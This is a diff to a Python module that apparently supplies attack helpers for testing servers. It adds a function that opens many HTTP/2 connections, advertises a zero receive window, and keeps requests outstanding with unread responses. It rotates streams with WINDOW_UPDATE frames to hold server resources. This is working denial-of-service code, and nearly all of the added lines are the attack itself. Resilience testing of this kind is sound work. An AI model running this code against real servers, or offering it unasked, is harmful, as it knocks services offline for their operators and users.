@@ -1,21 +1,25 @@
 """What attackers and those who suffer from them need."""
 
 import collections
+import contextlib
 import os
 import socket
 import struct
+import threading
 import time
 
 MIB = 1 << 20
 HTTP2_BEGINS = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
-HEADERS, SETTINGS = 1, 4
+HEADERS, SETTINGS, WINDOW_UPDATE = 1, 4, 8
+# The settings of a client that reads no answer.
+NO_WINDOW = struct.pack(">HI", 4, 0)
 END_OF_STREAM_AND_HEADERS = 5
 
 
-def connect(address, count=1):
+def connect(address, count=1, source=None):
     """Connections, as many as asked for."""
     host, port = address.split(":")
-    return [socket.create_connection((host, int(port)), 20) for _ in range(count)]
+    return [socket.create_connection((host, int(port)), 20, (source, 0) if source else None) for _ in range(count)]
 
 
 def others(broker, seconds, pause_s=0.02, **message):
@@ -74,3 +78,36 @@ def http2(address, paths, settings=b""):
     )
     stream.sendall(HTTP2_BEGINS + frame(SETTINGS, 0, 0, settings) + b"".join(requests))
     return stream
+
+
+@contextlib.contextmanager
+def busy_with_unread(address, request, connections, unread, replaced, source=None):
+    """Connections of HTTP/2 that each leave some answers unread. To look busy, they replace the newest of them again and again."""
+
+    def ask(first, count):
+        return b"".join(frame(HEADERS, END_OF_STREAM_AND_HEADERS, first + 2 * at, request) for at in range(count))
+
+    def replace():
+        first = 2 * (unread - replaced) + 1
+        while not is_over.wait(0.05):
+            read = b"".join(frame(WINDOW_UPDATE, 0, first + 2 * at, struct.pack(">I", MIB)) for at in range(replaced))
+            first += 2 * replaced
+            frames = read + ask(first, replaced)
+            for stream in streams:
+                with contextlib.suppress(OSError):
+                    stream.sendall(frames)
+                    stream.recv(MIB)
+
+    is_over, streams = threading.Event(), connect(address, connections, source)
+    for stream in streams:
+        window = frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 1 << 30))
+        stream.sendall(HTTP2_BEGINS + frame(SETTINGS, 0, 0, NO_WINDOW) + window + ask(1, unread))
+        stream.setblocking(False)
+    thread = threading.Thread(target=replace)
+    thread.start()
+    try:
+        time.sleep(0.5)
+        yield
+    finally:
+        is_over.set()
+        thread.join()
